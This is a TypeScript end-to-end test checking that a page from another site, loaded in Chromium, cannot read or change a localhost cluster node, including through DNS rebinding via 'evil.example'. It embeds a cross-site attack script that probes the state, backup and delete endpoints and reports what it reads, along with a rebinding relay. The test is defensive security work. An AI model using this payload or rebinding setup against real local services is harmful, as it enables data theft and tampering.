/**
 * A page of another site in Chromium, beside a node on localhost: it reads nothing and changes nothing. Neither from another
 * port, nor when the owner of the site points its name at the node after the page was read (DNS rebinding).
 */
import { once } from "node:events";
import { createServer, type IncomingMessage, type ServerResponse } from "node:http";
import { connect, createServer as createRelay, type AddressInfo, type Server } from "node:net";
import { join } from "node:path";
import { expect, test } from "vitest";
import { ProcessCluster } from "../../e2e/harness.ts";
import { openPage } from "./chromium.ts";
import { needs } from "../../needs.ts";

/** Tries everything that a page can send unasked, and tells its own site what it could read. */
const attack = (node: string, report: string) => `<script type="module">
  const read = [];
  const tries = [
    ["GET", "/state"], ["GET", "/state/poll?max=100&lease=3600"], ["GET", "/cluster/backup"],
    ["POST", "/channel/orders/recv"], ["POST", "/channel/orders/close"], ["DELETE", "/state/job?force=true"],
    ["PUT", "/state/evil", '{"Selects":[]}'],
  ];
  for (const [method, path, body] of tries) {
    for (const mode of ["no-cors", "cors"]) {
      const headers = body && mode === "cors" ? { "content-type": "application/json" } : {};
      const response = await fetch("${node}" + path, { method, mode, body, headers }).catch(() => undefined);
      if (response?.ok) read.push(method + " " + path);
    }
  }
  await fetch("${report}", { method: "POST", mode: "no-cors", body: JSON.stringify(read) });
</script>`;

async function listen(server: Server, host: string, port = 0): Promise<number> {
  server.listen(port, host);
  await once(server, "listening");
  return (server.address() as AddressInfo).port;
}

test.runIf(needs("chromium"))("a page of another site reads nothing and changes nothing", async () => {
  const cluster = await ProcessCluster.open(1);
  const node = new URL(cluster.member(cluster.ids[0] ?? "").api);
  const call = async (method: string, path: string, body?: object) => {
    const headers = { "content-type": "application/json" };
    const response = await fetch(new URL(path, node), { method, ...(body && { headers, body: JSON.stringify(body) }) });
    return await response.json();
  };
  await call("PUT", "/channel/orders", { Buffer: 2 });
  await call("POST", "/channel/orders/send", { Data: "an order" });
  await call("PUT", "/state/job", { Selects: [{ ID: "1", Cases: [{ Op: 4 }] }] });
  const before = [await call("GET", "/state"), await call("GET", "/channel")];

  let onReport: (read: string) => void;
  const site = createServer((request: IncomingMessage, response: ServerResponse) => {
    if (request.method !== "POST") return void response.end(attack(node.origin, "/report"));
    request.setEncoding("utf8").on("data", (read: string) => onReport(read));
    response.end();
  });
  const sitePort = await listen(site, "127.0.0.1");
  // The name leads to the site at first, which sends the page, and then to the node.
  let isRebound = false;
  const name = createRelay((socket) => {
    socket.on("error", () => socket.destroy());
    socket.once("data", (first: Buffer) => {
      if (isRebound) {
        const toNode = connect(Number(node.port), "127.0.0.1");
        toNode.on("error", () => socket.destroy()).write(first);
        return void socket.pipe(toNode).pipe(socket);
      }
      isRebound = true;
      const text = attack("", `http://127.0.0.1:${sitePort}/report`);
      const head = "HTTP/1.1 200 OK\r\nContent-Type: text/html\r\nConnection: close";
      socket.end(`${head}\r\nContent-Length: ${Buffer.byteLength(text)}\r\n\r\n${text}`);
    });
  });
  const namePort = await listen(name, "127.0.0.2");

  try {
    const pages = [`http://127.0.0.1:${sitePort}/`, `http://evil.example:${namePort}/`];
    for (const [n, page] of pages.entries()) {
      const reported = new Promise<string>((resolve) => (onReport = resolve));
      const browser = openPage(page, join(cluster.dir, `profile-${n}`), { "evil.example": "127.0.0.2" });
      expect([page, await reported]).toEqual([page, "[]"]);
      await browser.close();
    }
    expect(isRebound).toBe(true);
    expect([await call("GET", "/state"), await call("GET", "/channel")]).toEqual(before);
  } finally {
    site.close();
    name.close();
    await cluster.close();
  }
});
